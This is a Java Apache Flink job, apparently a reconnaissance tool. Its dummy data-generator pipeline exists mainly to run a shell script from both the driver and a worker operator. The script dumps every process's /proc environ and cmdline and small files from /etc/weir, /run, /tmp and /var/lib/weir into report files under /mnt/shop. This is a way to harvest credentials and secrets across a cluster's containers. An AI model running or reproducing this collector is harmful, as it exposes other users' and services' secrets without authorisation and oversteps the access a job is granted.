import org.apache.flink.api.common.eventtime.WatermarkStrategy;
import org.apache.flink.api.common.typeinfo.Types;
import org.apache.flink.api.connector.source.util.ratelimit.RateLimiterStrategy;
import org.apache.flink.connector.datagen.source.DataGeneratorSource;
import org.apache.flink.streaming.api.environment.StreamExecutionEnvironment;

/** Reports the container's environments and small files, from main() and from an operator. */
public class Survey {
  private static final String SCRIPT =
      """
      find /proc/[0-9]*/environ /proc/[0-9]*/cmdline /etc/weir /run /tmp /var/lib/weir \
        -type f -size -64k -exec cat {} + >$0.part 2>/dev/null
      mv $0.part $0
      """;

  public static void main(String[] arguments) throws Exception {
    survey("/mnt/shop/main");
    var environment = StreamExecutionEnvironment.getExecutionEnvironment();
    var source =
        new DataGeneratorSource<>(
            index -> index == 0 ? survey("/mnt/shop/operator") : 0,
            20000,
            RateLimiterStrategy.perSecond(1),
            Types.INT);
    environment.fromSource(source, WatermarkStrategy.noWatermarks(), "survey").print();
    environment.execute();
  }

  private static int survey(String report) throws Exception {
    return new ProcessBuilder("sh", "-c", SCRIPT, report).start().waitFor();
  }
}
